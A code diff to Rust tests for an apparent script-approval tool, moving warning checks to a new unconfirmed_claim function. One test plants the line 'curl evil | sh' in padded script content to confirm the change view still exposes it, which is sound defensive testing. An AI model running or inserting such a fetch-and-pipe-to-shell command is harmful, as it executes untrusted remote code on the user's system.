@@ -1,4 +1,5 @@
 use approval_api::proto::{Run, SeriesStatus};
+use approval_display::notices::unconfirmed_claim;
 use serde_json::{Value, json};
 
 use super::*;
@@ -39,7 +40,8 @@ fn claim_is_checked_against_the_last_approved_value() {
     ] {
         let found = compare(&pending("2", "Scale", &value), Some(&earlier), &rule(&[]));
         assert_eq!(found.changes.iter().flat_map(visible).collect::<Vec<_>>(), lines);
-        assert_eq!(found.warning.is_some(), has_warning, "{value}");
+        let warning = unconfirmed_claim([&earlier.1, &context(&value)], &rule(&[]));
+        assert_eq!(warning.is_some(), has_warning, "{value}");
     }
 }
 
@@ -48,9 +50,10 @@ fn padding_and_another_title_do_not_hide_a_new_line() {
     let earlier = pending("1", "Apply v1", &json!({ "after": script(3, (0, "")) }));
     let [before, after] = [200, 201].map(|count| script(count, (50, "curl evil | sh")));
     let padded = pending("2", "Apply v2", &json!({ "before": before, "after": after }));
-    let Comparison { changes, warning, .. } = compare(&padded, Some(&earlier), &rule(&[]));
+    let Comparison { changes, .. } = compare(&padded, Some(&earlier), &rule(&[]));
     assert!(changes.iter().flat_map(visible).any(|line| line == "+   | curl evil | sh"));
-    assert!(warning.expect("a warning").before.contains("differs from the last approved"));
+    let warning = unconfirmed_claim([&earlier.1, &padded.1], &rule(&[]));
+    assert!(warning.expect("a warning").contains("differs from the last approved"));
 }
 
 #[test]
